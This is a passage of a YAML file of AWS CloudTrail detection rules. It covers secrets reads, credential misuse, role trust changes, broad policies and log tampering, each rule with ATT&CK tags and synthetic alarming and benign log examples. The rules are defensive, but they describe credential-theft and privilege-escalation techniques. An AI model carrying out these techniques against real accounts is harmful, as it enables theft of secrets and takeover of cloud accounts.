            line: '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"List{n}","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","errorCode":"AccessDenied"}'
        alarms: ['alice 203.0.113.9']
      - lines:
          - repeat: 30
            line: '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"ListUsers","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","errorCode":"AccessDenied"}'
        alarms: []

  - id: aws-secrets-read
    version: 2
    title: Many AWS secrets read
    description: >-
      One caller read ten or more secrets within minutes. Add an exception if it deploys or synchronizes them; otherwise revoke its
      credentials and rotate the secrets.
    severity: medium
    attack: [T1555.006]
    where: >-
      event.dataset == aws.cloudtrail and event.code == GetSecretValue and event.outcome == success
    key: [user.name?, source.ip?]
    distinct: labels.requestParameters.secretId
    threshold: 10
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            line: '{"eventSource":"secretsmanager.amazonaws.com","eventName":"GetSecretValue","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"secretId":"s{n}"}}'
        alarms: ['alice 203.0.113.9']
      - lines:
          - repeat: 10
            line: '{"eventSource":"secretsmanager.amazonaws.com","eventName":"GetSecretValue","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"secretId":"db"}}'
        alarms: []

  - id: aws-snapshot-shared
    version: 2
    title: AWS snapshot or image shared with another account
    description: >-
      The other account can copy all data on the disk or in the database. Check that it is yours, and remove the permission if it is not.
    severity: medium
    attack: [T1537]
    where: >-
      event.dataset == aws.cloudtrail and event.outcome == success
      and not labels.sourceIPAddress like "*.amazonaws.com" and (exists
      labels.requestParameters.createVolumePermission.add.items.userId or exists
      labels.requestParameters.launchPermission.add.items.userId or (event.code in (ModifyDBSnapshotAttribute,
      ModifyDBClusterSnapshotAttribute) and exists labels.requestParameters.valuesToAdd and not labels.requestParameters.valuesToAdd ==
      all))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"ModifySnapshotAttribute","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"createVolumePermission":{"add":{"items":[{"userId":"444455556666"}]}}}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"ModifySnapshotAttribute","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"createVolumePermission":{"remove":{"items":[{"userId":"444455556666"}]}}}}'
        alarms: []

  # Initial access

  - id: aws-console-logins-failed
    version: 1
    title: Repeated failed logins to the AWS console
    description: >-
      The password or second factor of one user was wrong three times within an hour. Ask the user, and check whether a login succeeded
      afterwards.
    severity: low
    attack: [T1110.001, T1078.004]
    where: event.dataset == aws.cloudtrail and event.action == login and event.outcome == failure
    key: [user.name?]
    threshold: 3
    window_seconds: 3600
    examples:
      - lines:
          - repeat: 3
            line: '{"eventSource":"signin.amazonaws.com","eventName":"ConsoleLogin","userIdentity":{"userName":"alice"},"errorMessage":"Failed authentication"}'
        alarms: ['alice']
      - lines:
          - repeat: 3
            line: '{"eventSource":"signin.amazonaws.com","eventName":"ConsoleLogin","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-login-from-several-addresses
    version: 1
    title: AWS console logins of one user from several addresses
    description: >-
      One user signed in from two addresses within minutes, so two people may have the credentials. Ask the user about both addresses.
    severity: low
    attack: [T1078.004]
    where: event.dataset == aws.cloudtrail and event.action == login and event.outcome == success
    key: [user.name?, user.id?]
    distinct: labels.sourceIPAddress
    threshold: 2
    window_seconds: 300
    examples:
      - lines:
          - repeat: 2
            line: '{"eventSource":"signin.amazonaws.com","eventName":"ConsoleLogin","userIdentity":{"userName":"alice","arn":"u-1"},"sourceIPAddress":"203.0.113.{n}"}'
        alarms: ['alice u-1']
      - lines:
          - repeat: 2
            line: '{"eventSource":"signin.amazonaws.com","eventName":"ConsoleLogin","userIdentity":{"userName":"alice","arn":"u-1"},"sourceIPAddress":"203.0.113.9"}'
        alarms: []

  - id: aws-instance-credentials-moved
    version: 1
    title: Credentials of an EC2 instance used from several addresses
    description: >-
      The credentials of an instance normally leave through one public address. Unless it uses several NAT gateways, revoke the sessions
      of the role and find out how the metadata service was reached.
    severity: medium
    attack: [T1552.005, T1078.004]
    where: >-
      event.dataset == aws.cloudtrail and user.id like "*:assumed-role/*/i-*" and not exists labels.userIdentity.invokedBy and not exists
      labels.vpcEndpointId and not labels.sourceIPAddress like ("*.amazonaws.com", "AWS Internal", "*:*")
    key: [user.name?, user.id]
    distinct: labels.sourceIPAddress
    threshold: 2
    window_seconds: 3600
    examples:
      - lines:
          - repeat: 2
            line: '{"eventSource":"sts.amazonaws.com","eventName":"GetCallerIdentity","userIdentity":{"userName":"web","arn":"arn:aws:sts::111122223333:assumed-role/web/i-1"},"sourceIPAddress":"203.0.113.{n}"}'
        alarms: ['web arn:aws:sts::111122223333:assumed-role/web/i-1']
      - lines:
          - repeat: 2
            line: '{"eventSource":"sts.amazonaws.com","eventName":"GetCallerIdentity","userIdentity":{"userName":"web","arn":"arn:aws:sts::111122223333:assumed-role/web/i-1"},"sourceIPAddress":"10.0.0.{n}","vpcEndpointId":"vpce-1"}'
        alarms: []

  - id: aws-account-recovery-changed
    version: 1
    title: AWS root password recovered, or account contacts changed
    description: >-
      Whoever controls the email address or phone number of an account can reset its root password. Confirm the change with the owner of
      the account.
    severity: medium
    attack: [T1098, T1078.004]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (PasswordRecoveryRequested, PasswordRecoveryCompleted, EmailUpdated,
      StartPrimaryEmailUpdate, AcceptPrimaryEmailUpdate, PutContactInformation, PutAlternateContact, DeleteAlternateContact)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"account.amazonaws.com","eventName":"StartPrimaryEmailUpdate","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"account.amazonaws.com","eventName":"GetContactInformation","userIdentity":{"userName":"alice"}}'
        alarms: []

  # Execution and lateral movement

  - id: aws-command-on-instance
    version: 1
    title: Command sent to AWS instances or containers
    description: >-
      Systems Manager and ECS run commands as root or SYSTEM, without a login on the machine. Check the command and its targets in the
      command history.
    severity: low
    attack: [T1651]
    where: >-
      event.dataset == aws.cloudtrail and service.name in (ssm.amazonaws.com, ecs.amazonaws.com) and labels.automatic != true and
      event.code in (SendCommand, StartSession, ResumeSession, CreateAssociation, StartAutomationExecution,
      RegisterTaskWithMaintenanceWindow, CreateDocument, ExecuteCommand)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ssm.amazonaws.com","eventName":"SendCommand","userIdentity":{"userName":"alice"},"requestParameters":{"documentName":"AWS-RunShellScript"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ssm.amazonaws.com","eventName":"SendCommand","userIdentity":{"userName":"alice","invokedBy":"ssm.amazonaws.com"}}'
        alarms: []

  - id: aws-instance-login
    version: 1
    title: Login to an instance through the AWS API
    description: >-
      The caller opened a session, tunnel or serial console, or pushed an SSH key, which bypasses the firewall or the keys of the
      instance. Confirm that the caller administers it.
    severity: low
    attack: [T1021.008]
    where: >-
      event.dataset == aws.cloudtrail and (event.code in (SendSSHPublicKey, SendSerialConsoleSSHPublicKey, EnableSerialConsoleAccess,
      GetInstanceAccessDetails) or (service.name in (ssm.amazonaws.com, ec2-instance-connect.amazonaws.com) and event.code in
      (StartSession, OpenTunnel)))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ec2-instance-connect.amazonaws.com","eventName":"SendSSHPublicKey","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"GetSerialConsoleAccessStatus","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-startup-script-changed
    version: 1
    title: Startup script of an AWS instance changed
    description: >-
      User data and lifecycle scripts run as root at the next start, with the role of the instance. Read the new script, and restore the
      old one if the change was not planned.
    severity: medium
    attack: [T1037, T1059]
    where: >-
      event.dataset == aws.cloudtrail and ((event.code in (ModifyInstanceAttribute, CreateLaunchTemplateVersion) and
      labels.requestParameters like "*userData*") or event.code in (CreateNotebookInstanceLifecycleConfig,
      UpdateNotebookInstanceLifecycleConfig, CreateStudioLifecycleConfig))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"ModifyInstanceAttribute","userIdentity":{"userName":"alice"},"requestParameters":{"userData":"<sensitiveDataRemoved>"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"ModifyInstanceAttribute","userIdentity":{"userName":"alice"},"requestParameters":{"instanceType":{"value":"t3.small"}}}'
        alarms: []

  - id: aws-function-changed
    version: 1
    title: Code or trigger of a Lambda function changed
    description: >-
      New code or a new layer runs with the role of the function whenever it is triggered. Check that the change came from your deployment
      pipeline.
    severity: low
    attack: [T1648, T1546]
    where: >-
      event.dataset == aws.cloudtrail and service.name == lambda.amazonaws.com and labels.automatic != true and (event.code like
      ("CreateFunction*", "UpdateFunctionCode*", "CreateEventSourceMapping*") or (event.code like "UpdateFunctionConfiguration*" and
      (exists labels.requestParameters.layers or exists labels.requestParameters.role or exists labels.requestParameters.handler)))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"lambda.amazonaws.com","eventName":"UpdateFunctionCode20150331v2","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"lambda.amazonaws.com","eventName":"UpdateFunctionConfiguration20150331v2","userIdentity":{"userName":"alice"},"requestParameters":{"timeout":30}}'
        alarms: []

  - id: aws-job-with-role
    version: 1
    title: AWS service told to run code with a role
    description: >-
      A notebook, build, pipeline or stack acts with the role that it is given, which can exceed the rights of the caller. Check the role
      and the code.
    severity: low
    attack: [T1648, T1548.005]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (CreateDevEndpoint, UpdateDevEndpoint,
      PutPipelineDefinition, CreateNotebookInstance, CreatePresignedNotebookInstanceUrl) or (service.name in (glue.amazonaws.com,
      codebuild.amazonaws.com) and event.code in (CreateJob, UpdateJob, CreateProject, UpdateProject)) or (event.code == StartBuild and
      exists labels.requestParameters.buildspecOverride) or (event.code in (CreateStack, UpdateStack) and exists
      labels.requestParameters.roleARN))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"glue.amazonaws.com","eventName":"UpdateDevEndpoint","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"codebuild.amazonaws.com","eventName":"StartBuild","userIdentity":{"userName":"alice"},"requestParameters":{"projectName":"shop"}}'
        alarms: []

  - id: aws-cloudshell-used
    version: 1
    title: AWS CloudShell opened
    description: >-
      CloudShell turns a console session into API credentials, and its commands are not logged. Confirm the session with the user, and
      review the calls that followed.
    severity: low
    attack: [T1059.009]
    where: >-
      event.dataset == aws.cloudtrail and service.name == cloudshell.amazonaws.com and event.code in (CreateEnvironment, CreateSession,
      GetFileDownloadUrls, GetFileUploadUrls)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"cloudshell.amazonaws.com","eventName":"CreateSession","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"cloudshell.amazonaws.com","eventName":"GetEnvironmentStatus","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-image-added-by-hand
    version: 1
    title: Container or machine image added to AWS by hand
    description: >-
      An image or task was published with personal credentials, and whatever starts from it runs its code. Check who built it, and compare
      it with the output of your pipeline.
    severity: low
    attack: [T1525, T1204.003]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (PutImage, RegisterImage, ImportImage, RegisterTaskDefinition,
      CreateContainerServiceDeployment) and (labels.userIdentity.type in (IAMUser, Root, FederatedUser) or user.name starts_with
      AWSReservedSSO_ or user_agent.original like ("*aws-cli/*", "*AWSPowerShell*", "*Mozilla/*", "*console.amazonaws.com*") or
      labels.sessionCredentialFromConsole == true)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ecr.amazonaws.com","eventName":"PutImage","userIdentity":{"userName":"alice","type":"IAMUser"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ecr.amazonaws.com","eventName":"PutImage","userIdentity":{"userName":"alice","type":"AssumedRole"}}'
        alarms: []

  # Persistence and privilege escalation

  - id: aws-user-created
    version: 1
    title: AWS user created
    description: >-
      A new user keeps working after the credentials of its creator are revoked. Confirm that it was requested, and check its policies and
      keys.
    severity: low
    attack: [T1136.003]
    where: >-
      event.dataset == aws.cloudtrail and event.code == CreateUser and service.name in (iam.amazonaws.com, identitystore.amazonaws.com,
      sso-directory.amazonaws.com)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"CreateUser","userIdentity":{"userName":"alice"},"requestParameters":{"userName":"backup"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"GetUser","userIdentity":{"userName":"alice"},"requestParameters":{"userName":"backup"}}'
        alarms: []

  - id: aws-credential-added
    version: 1
    title: Long-lived AWS credential created or reactivated
    description: >-
      A further key or certificate keeps working after the first one is revoked. Confirm it with the owner, and delete it if nobody needs
      it.
    severity: low
    attack: [T1098.001]
    # aws-credential-for-other-user reports the remaining cases of credential_added.
    where: >-
      event.dataset == aws.cloudtrail and ((event.action == credential_added and (event.outcome == failure or not exists
      destination.user.name or destination.user.name same_as user.name)) or event.code in (CreateServiceSpecificCredential,
      ResetServiceSpecificCredential, UploadSSHPublicKey, UploadSigningCertificate, ImportKeyPair, CreateKeyPair, CreateApiKey) or
      (event.code == UpdateAccessKey and labels.requestParameters.status == Active))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"CreateAccessKey","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"UpdateAccessKey","userIdentity":{"userName":"alice"},"requestParameters":{"status":"Inactive"}}'
        alarms: []

  - id: aws-password-reset
    version: 1
    title: Password of an AWS user or database reset
    description: >-
      The caller can sign in as that user, or as the administrator of the database. Confirm the reset with the owner through another
      channel.
    severity: medium
    attack: [T1098]
    where: >-
      event.dataset == aws.cloudtrail and (event.code in (UpdateLoginProfile, AdminSetUserPassword) or (event.code in (ModifyDBInstance,
      ModifyDBCluster, ModifyCluster) and exists labels.requestParameters.masterUserPassword))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"UpdateLoginProfile","userIdentity":{"userName":"alice"},"requestParameters":{"userName":"bob"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"rds.amazonaws.com","eventName":"ModifyDBInstance","userIdentity":{"userName":"alice"},"requestParameters":{"allocatedStorage":50}}'
        alarms: []

  - id: aws-role-trusts-everyone
    version: 1
    title: AWS role can be assumed by any account
    description: >-
      Anyone with an AWS account who knows the name of the role can get its rights. Restore the trust policy, and revoke the sessions of
      the role.
    severity: high
    attack: [T1098.003, T1484.002]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (CreateRole, UpdateAssumeRolePolicy) and (labels.requestParameters matches
      "\"Allow\"[^{}]*\"Principal\"\\s*:\\s*(\\{\\s*\"AWS\"\\s*:\\s*)?\\[?\\s*\"\\*\"" or labels.requestParameters matches
      "\"Principal\"\\s*:\\s*(\\{\\s*\"AWS\"\\s*:\\s*)?\\[?\\s*\"\\*\"[\\s\\]}]*,[^{}]*\"Allow\"") and not labels.requestParameters
      contains Condition
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"UpdateAssumeRolePolicy","userIdentity":{"userName":"alice"},"requestParameters":{"policyDocument":"{\"Statement\": [{\"Effect\": \"Allow\", \"Principal\": {\"AWS\": \"*\"}}]}"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"UpdateAssumeRolePolicy","userIdentity":{"userName":"alice"},"requestParameters":{"policyDocument":"{\"Statement\": [{\"Effect\": \"Deny\", \"Principal\": {\"AWS\": \"*\"}}]}"}}'
        alarms: []

  - id: aws-role-trust-changed
    version: 1
    title: AWS role opened to further principals
    description: >-
      The trust policy decides who can assume a role, including other accounts and identity providers. Check that each principal in it is
      yours.
    severity: low
    attack: [T1098.003, T1484.002]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code == UpdateAssumeRolePolicy or (event.code == CreateRole
      and (labels.requestParameters matches "\"AWS\"\\s*:\\s*\\[?\\s*\"(arn:aws[a-z-]*:(iam|sts)::)?[0-9]{12}" or labels.requestParameters
      contains Federated)))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"CreateRole","userIdentity":{"userName":"alice"},"requestParameters":{"assumeRolePolicyDocument":"{\"Statement\": [{\"Principal\": {\"AWS\": \"arn:aws:iam::444455556666:root\"}}]}"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"CreateRole","userIdentity":{"userName":"alice"},"requestParameters":{"assumeRolePolicyDocument":"{\"Statement\": [{\"Principal\": {\"Service\": \"ec2.amazonaws.com\"}}]}"}}'
        alarms: []

  - id: aws-policy-allows-everything
    version: 1
    title: AWS policy that allows every action
    description: >-
      The policy allows all actions, or all of IAM, so its holders can become administrators. Check who has it, and restore the previous
      version if it was not approved.
    severity: medium
    attack: [T1098.003]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (CreatePolicy, CreatePolicyVersion, PutUserPolicy, PutGroupPolicy, PutRolePolicy,
      PutInlinePolicyToPermissionSet) and (labels.requestParameters matches
      "\"Allow\"[^{}]*\"Action\"\\s*:\\s*(\\[[^\\]]*)?\"(\\*|\\*:\\*|iam:\\*)\"" or labels.requestParameters matches
      "\"Action\"\\s*:\\s*(\\[[^\\]]*)?\"(\\*|\\*:\\*|iam:\\*)\"[^{}]*\"Allow\"")
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"PutUserPolicy","userIdentity":{"userName":"alice"},"requestParameters":{"policyDocument":"{\"Statement\": [{\"Effect\": \"Allow\", \"Action\": [\"s3:*\", \"*\"]}]}"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"PutUserPolicy","userIdentity":{"userName":"alice"},"requestParameters":{"policyDocument":"{\"Statement\": [{\"Effect\": \"Allow\", \"Action\": \"s3:GetObject\", \"Resource\": \"*\"}]}"}}'
        alarms: []

  - id: aws-permissions-changed
    version: 1
    title: AWS permissions extended
    description: >-
      A user, group, role or instance got another policy, group or role, or lost its permissions boundary. Check the change against a
      request, above all if the caller benefits from it.
    severity: low
    attack: [T1098.003]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.action == role_granted or event.code in (AddUserToGroup,
      PutUserPolicy, PutGroupPolicy, PutRolePolicy, CreatePolicyVersion, SetDefaultPolicyVersion, DeleteUserPermissionsBoundary,
      DeleteRolePermissionsBoundary, PutUserPermissionsBoundary, PutRolePermissionsBoundary, AddRoleToInstanceProfile,
      AddRoleToDBInstance, AddRoleToDBCluster, AssociateIamInstanceProfile, ReplaceIamInstanceProfileAssociation, CreateAccountAssignment,
      AttachManagedPolicyToPermissionSet, CreateGroupMembership, AddMemberToGroup) or (service.name == iam.amazonaws.com and event.code in
      (CreateGroup, UpdateGroup, DeleteGroup, DeletePolicy)))
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"AddUserToGroup","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"ListGroupsForUser","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-outside-identity-trusted
    version: 1
    title: AWS trusts another certificate authority or identity source
    description: >-
      Holders of its certificates or tokens get AWS credentials without a user or key. Verify the issuer, and delete the trust if it is
      not yours.
    severity: medium
    attack: [T1484.002, T1098.001]
    where: >-
      event.dataset == aws.cloudtrail and (event.code in (CreateTrustAnchor, UpdateTrustAnchor, UpdateOpenIDConnectProviderThumbprint,
      AddClientIDToOpenIDConnectProvider, CreateTrustedTokenIssuer, CreateExternalIdPConfigurationForDirectory,
      EnableExternalIdPConfigurationForDirectory, AssociateDirectory, AssociateIdentityProviderConfig, DeleteSAMLProvider) or
      (service.name == rolesanywhere.amazonaws.com and event.code == CreateProfile))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"rolesanywhere.amazonaws.com","eventName":"CreateTrustAnchor","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"rolesanywhere.amazonaws.com","eventName":"ListTrustAnchors","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-session-minted
    version: 1
    title: AWS session created from a key, or for the root user
    description: >-
      Such a session outlasts the key that created it, opens the console without a password, or acts as the root user of a member account.
      Confirm it with the caller; to end it, deny the caller all actions.
    severity: low
    attack: [T1098.001, T1550.001, T1021.007]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (GetFederationToken, AssumeRoot) or (event.code ==
      GetSigninToken and not user.name starts_with AWSReservedSSO_) or (event.code == GetSessionToken and not exists
      labels.requestParameters.serialNumber))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"sts.amazonaws.com","eventName":"GetFederationToken","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"sts.amazonaws.com","eventName":"GetSessionToken","userIdentity":{"userName":"alice"},"requestParameters":{"serialNumber":"mfa-1"}}'
        alarms: []

  - id: aws-cluster-access-granted
    version: 1
    title: Access to an EKS cluster granted
    description: >-
      An access entry gives an AWS identity rights in the cluster without a Kubernetes role binding. Check the principal and its access
      policy.
    severity: low
    attack: [T1098.006]
    where: >-
      event.dataset == aws.cloudtrail and service.name == eks.amazonaws.com and labels.automatic != true and event.code in
      (CreateAccessEntry, UpdateAccessEntry, AssociateAccessPolicy, CreatePodIdentityAssociation)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"eks.amazonaws.com","eventName":"AssociateAccessPolicy","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"eks.amazonaws.com","eventName":"ListAccessEntries","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-login-policy-changed
    version: 1
    title: AWS password policy or MFA device changed
    description: >-
      The rules for passwords changed, or an MFA device was registered or deleted. Confirm a new device with the user, and compare a new
      policy with the old one.
    severity: low
    attack: [T1556, T1098.005]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (DeleteAccountPasswordPolicy, UpdateAccountPasswordPolicy, CreateVirtualMFADevice,
      EnableMFADevice, DeleteVirtualMFADevice, DeleteMfaDeviceForUser)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"DeleteAccountPasswordPolicy","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"ListMFADevices","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-resource-open-to-everyone
    version: 1
    title: AWS resource policy allows everyone
    description: >-
      A bucket, key, queue, repository or function can be used without credentials or from any account. Remove the statement unless it is
      intended, and check the access logs.
    severity: high
    attack: [T1530, T1537, T1098]
    where: >-
      event.dataset == aws.cloudtrail and ((event.code in (PutBucketPolicy, PutAccessPointPolicy, PutKeyPolicy, PutResourcePolicy,
      SetRepositoryPolicy, PutRegistryPolicy, SetQueueAttributes, SetTopicAttributes, PutBackupVaultAccessPolicy, SetVaultAccessPolicy,
      PutFileSystemPolicy, PutPermission) and (labels.requestParameters matches
      "\"Allow\"[^{}]*\"Principal\"\\s*:\\s*(\\{\\s*\"AWS\"\\s*:\\s*)?\\[?\\s*\"\\*\"" or labels.requestParameters matches
      "\"Principal\"\\s*:\\s*(\\{\\s*\"AWS\"\\s*:\\s*)?\\[?\\s*\"\\*\"[\\s\\]}]*,[^{}]*\"Allow\"") and not labels.requestParameters
      contains Condition) or (event.code like ("AddPermission*", "AddLayerVersionPermission*") and labels.requestParameters.principal ==
      "*" and not exists labels.requestParameters.principalOrgID and not exists labels.requestParameters.organizationId) or (event.code in
      (CreateFunctionUrlConfig, UpdateFunctionUrlConfig) and labels.requestParameters.authType == NONE) or (event.code ==
      UpdateProjectVisibility and labels.requestParameters.projectVisibility == PUBLIC_READ))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketPolicy","userIdentity":{"userName":"alice"},"requestParameters":{"bucketPolicy":{"Statement":[{"Principal":"*","Effect":"Allow"}]}}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketPolicy","userIdentity":{"userName":"alice"},"requestParameters":{"bucketPolicy":{"Statement":[{"Effect":"Deny","Principal":"*"},{"Effect":"Allow","Principal":{"Service":"logs.amazonaws.com"}}]}}}'
        alarms: []

  - id: aws-resource-shared
    version: 1
    title: AWS resource shared with further principals
    description: >-
      The principals in the policy keep their access whatever happens to your users and roles. Check that their accounts are yours.
    severity: low
    attack: [T1537, T1098]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and ((event.code in (PutBucketPolicy, PutAccessPointPolicy,
      PutKeyPolicy, PutResourcePolicy, SetRepositoryPolicy, PutRegistryPolicy, SetQueueAttributes, SetTopicAttributes,
      PutBackupVaultAccessPolicy, SetVaultAccessPolicy, PutFileSystemPolicy, PutPermission) and (labels.requestParameters matches
      "\"AWS\"\\s*:\\s*\\[?\\s*\"(arn:aws[a-z-]*:(iam|sts)::)?[0-9]{12}" or (labels.requestParameters contains Condition and
      (labels.requestParameters matches "\"Allow\"[^{}]*\"Principal\"\\s*:\\s*(\\{\\s*\"AWS\"\\s*:\\s*)?\\[?\\s*\"\\*\"" or
      labels.requestParameters matches "\"Principal\"\\s*:\\s*(\\{\\s*\"AWS\"\\s*:\\s*)?\\[?\\s*\"\\*\"[\\s\\]}]*,[^{}]*\"Allow\"")))) or
      (event.code like ("AddPermission*", "AddLayerVersionPermission*") and not labels.requestParameters.principal like
      ("*.amazonaws.com", "\\*")) or (event.code == PutBucketAcl and labels.requestParameters like ("*Grantee*Grantee*",
      "*x-amz-grant-*")) or event.code in (CreateResourceShare, AssociateResourceShare, AuthorizeSnapshotAccess, AuthorizeDataShare,
      SharedSnapshotCopyInitiated, SharedSnapshotVolumeCreated))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"lambda.amazonaws.com","eventName":"AddPermission20150331v2","userIdentity":{"userName":"alice"},"requestParameters":{"principal":"444455556666"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"lambda.amazonaws.com","eventName":"AddPermission20150331v2","userIdentity":{"userName":"alice"},"requestParameters":{"principal":"s3.amazonaws.com"}}'
        alarms: []

  # Defense impairment

  - id: aws-logging-reduced
    version: 1
    title: AWS logs narrowed, redirected or deleted
    description: >-
      A trail records other events or writes elsewhere, or the logs of a service were turned off or deleted. Compare the setting with the
      previous one, and review what the caller did next.
    severity: medium
    attack: [T1685.002, T1070]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (PutEventSelectors, UpdateTrail,
      UpdateEventDataStore, DeleteLogGroup, DeleteLogStream, DeleteSubscriptionFilter, DeleteDeliveryChannel, DeleteConfigurationRecorder,
      DeleteResolverQueryLogConfig, DisassociateResolverQueryLogConfig, DeleteQueryLoggingConfig, DeleteLoggingConfiguration,
      DeleteModelInvocationLoggingConfiguration, DisableLogging, StopActivityStream, DeleteDataLake, DeleteAwsLogSource) or (event.code ==
      PutBucketLogging and not labels.requestParameters contains LoggingEnabled) or (event.code == PutRetentionPolicy and
      labels.requestParameters.retentionInDays in (1, 3)) or (event.code == UpdateClusterConfig and
      labels.requestParameters.logging.clusterLogging.enabled == false) or exists
      labels.requestParameters.cloudwatchLogsExportConfiguration.disableLogTypes)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"cloudtrail.amazonaws.com","eventName":"PutEventSelectors","userIdentity":{"userName":"alice"},"requestParameters":{"eventSelectors":[{"includeManagementEvents":false}]}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketLogging","userIdentity":{"userName":"alice"},"requestParameters":{"BucketLoggingStatus":{"LoggingEnabled":{"TargetBucket":"logs"}}}}'
        alarms: []

  - id: aws-objects-expire-early
    version: 1
    title: S3 objects set to expire within days
    description: >-
      A lifecycle rule deletes objects after three days or fewer, without a call for each. Remove it at once if the bucket holds logs or
      data that you need.
    severity: medium
    attack: [T1485.001, T1685.002]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (PutBucketLifecycle, PutBucketLifecycleConfiguration) and labels.requestParameters
      matches "\"Expiration\":\\{[^}]*\"Days\":\"?[0-3][\"},]"
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketLifecycle","userIdentity":{"userName":"alice"},"requestParameters":{"LifecycleConfiguration":{"Rule":{"Expiration":{"Days":1}}}}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketLifecycle","userIdentity":{"userName":"alice"},"requestParameters":{"LifecycleConfiguration":{"Rule":{"Expiration":{"Days":365}}}}}'
        alarms: []

